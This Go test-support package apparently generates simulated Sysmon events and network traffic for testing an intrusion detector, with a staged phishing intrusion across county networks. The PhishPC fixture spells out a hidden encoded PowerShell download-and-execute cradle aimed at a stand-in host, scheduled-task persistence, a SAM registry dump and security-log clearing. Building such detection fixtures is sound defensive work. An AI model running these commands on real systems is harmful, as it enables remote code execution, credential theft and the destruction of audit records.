package intrusiontest

import (
	"fmt"
	"maps"
	"net/netip"
	"strconv"
	"strings"

	"fengsui/capture/packet"
	"fengsui/capture/packettest"
)

// ControlServer is the address that the intruder's program calls in [County.PhishPC].
const ControlServer = "203.0.113.51"

// Every county's PCs use these, and so does the intruder's program.
const (
	resolver       = "198.51.100.53"
	popularName    = "www.sousuo.example"
	popularAddress = "198.51.100.80"
	routerAddress  = "192.168.1.1"
	powerShell     = system32 + `WindowsPowerShell\v1.0\powershell.exe`
)

const pcsPerCounty = 8

var (
	implantDigest    = strings.Repeat("5e3a91c7", 8)
	powerShellDigest = strings.Repeat("0b74d2f6", 8)
)

// County writes what happens in the network 10.N.0.0/16, for an intrusion that spans several sites.
type County int

// Network returns the county's range of addresses.
func (c County) Network() string { return fmt.Sprintf("10.%d.0.0/16", c) }

// Address returns the address of a host.
func (c County) Address(host int) string { return fmt.Sprintf("10.%d.1.%d", c, host) }

// HostName returns the name under which a PC logs.
func (c County) HostName(pc int) string { return fmt.Sprintf("c%d-pc%02d", c, pc) }

func (c County) newProcess(pc, pid int, image string) windowsProcess {
	return windowsProcess{windowsSession{c.HostName(pc), fmt.Sprint("user", pc), "0x5a001"}, pid, image}
}

// Work returns an ordinary morning of the county's PCs.
func (c County) Work() Intrusion {
	var steps []Step
	for pc := 1; pc <= pcsPerCounty; pc++ {
		address := c.Address(pc)
		desktop := c.newProcess(pc, 1000, `C:\Windows\explorer.exe`)
		browser := c.newProcess(pc, 1100, `C:\Program Files\Mozilla Firefox\firefox.exe`)
		steps = append(steps,
			desktop.startWithDigest(c.newProcess(pc, 1200, powerShell), "Get-Date", powerShellDigest),
			desktop.start("", browser, ""),
			resolveName(address, resolver, popularName, popularAddress),
			fetchPage(address, popularAddress, popularName),
		)
		steps = append(steps, browser.useCommonServices(address)...)
	}
	return Intrusion{Steps: steps}
}

// PhishPC returns an intrusion in which a document installs a program that calls [ControlServer].
func (c County) PhishPC(pc int) Intrusion {
	address := c.Address(pc)
	desktop := c.newProcess(pc, 1000, `C:\Windows\explorer.exe`)
	word := c.newProcess(pc, 2200, `C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE`)
	stager := c.newProcess(pc, 2300, powerShell)
	implant := c.newProcess(pc, 2400, `C:\Users\Public\upd.exe`)
	script := encodePowerShell("iex (New-Object Net.WebClient).DownloadString('http://203.0.113.50/a')")
	steps := []Step{
		desktop.start("", word, `/n "C:\Users\a\Downloads\补贴通知.docm"`),
		word.startWithDigest(stager, "-nop -w hidden -enc "+script, powerShellDigest),
		stager.connect(address, "203.0.113.50", 80),
		stager.logEvent(sysmonFileCreated, map[string]string{"TargetFilename": implant.image}),
		stager.startWithDigest(implant, "", implantDigest),
	}
	steps = append(steps, implant.useCommonServices(address)...)
	steps = append(steps,
		implant.connect(address, ControlServer, 443),
		implant.run("task", 2410, "schtasks /create /tn Upd /sc onlogon /tr "+implant.image),
		implant.run("hashes", 2420, `reg save hklm\sam C:\Users\Public\s.hiv`),
		implant.run("log cleared", 2430, "wevtutil cl security"),
	)
	return Intrusion{Steps: steps}
}

// VisitControlServer returns a connection to [ControlServer] that raises no alert.
func (c County) VisitControlServer(pc int) Intrusion {
	return Intrusion{Steps: []Step{fetchPage(c.Address(pc), ControlServer, ControlServer)}}
}

// VisitServer returns a PC's request to a server, as a sensor that sees no attack in it would record one.
func (c County) VisitServer(pc int, server string) Intrusion {
	return Intrusion{Steps: []Step{fetchPage(c.Address(pc), server, server)}}
}

// StartImplant returns a start of the intruder's program, under another name, that raises no alert.
func (c County) StartImplant(pc int) Intrusion {
	desktop := c.newProcess(pc, 1000, `C:\Windows\explorer.exe`)
	implant := c.newProcess(pc, 2400, `C:\Program Files\Viewer\viewer.exe`)
	return Intrusion{Steps: []Step{desktop.startWithDigest(implant, "", implantDigest)}}
}

// AttackServer returns the use of a web shell on one of the county's hosts.
func (c County) AttackServer(host int, attacker string) Intrusion {
	return Intrusion{Steps: []Step{callWebShell(attacker, c.Address(host))}}
}

// Sysmon's event IDs.
const (
	sysmonProcessStarted = 1
	sysmonConnection     = 3
	sysmonFileCreated    = 11
	sysmonDNSQuery       = 22
)

func (p windowsProcess) logEvent(id int, details map[string]string) Step {
	data := map[string]string{"ProcessId": strconv.Itoa(p.pid), "ProcessGuid": p.guid(), "Image": p.image, "User": `CORP\` + p.account}
	maps.Copy(data, details)
	return windowsEvent("", p.host, "Microsoft-Windows-Sysmon/Operational", id, data)
}

func (p windowsProcess) startWithDigest(child windowsProcess, arguments, digest string) Step {
	details := p.describeStart(child, arguments)
	details["Hashes"] = strings.ToUpper("MD5=" + digest[32:] + ",SHA256=" + digest)
	return child.logEvent(sysmonProcessStarted, details)
}

func (p windowsProcess) connect(source, destination string, port int) Step {
	return p.logEvent(sysmonConnection, map[string]string{
		"Initiated": "true", "Protocol": "tcp", "SourceIp": source, "SourcePort": "50001",
		"DestinationIp": destination, "DestinationPort": strconv.Itoa(port),
	})
}

func (p windowsProcess) useCommonServices(source string) []Step {
	return []Step{
		p.connect(source, resolver, 53),
		p.logEvent(sysmonDNSQuery, map[string]string{"QueryName": popularName, "QueryResults": "::ffff:" + popularAddress + ";"}),
		p.connect(source, popularAddress, 80),
		p.connect(source, routerAddress, 80),
	}
}

func fetchPage(client, server, name string) Step {
	return Step{traffic: func(c *packettest.Capture) {
		talk := c.TCP(netip.MustParseAddrPort(client+":50001"), netip.MustParseAddrPort(server+":80")).Handshake()
		talk.Send(packet.ToServer, []byte("GET / HTTP/1.1\r\nHost: "+name+"\r\nUser-Agent: Mozilla/5.0 Firefox/128.0\r\nAccept: */*\r\n\r\n"))
		talk.Send(packet.ToClient, []byte("HTTP/1.1 200 OK\r\nContent-Type: text/html\r\nContent-Length: 9\r\n\r\n<p>ok</p>"))
		talk.Close()
	}}
}
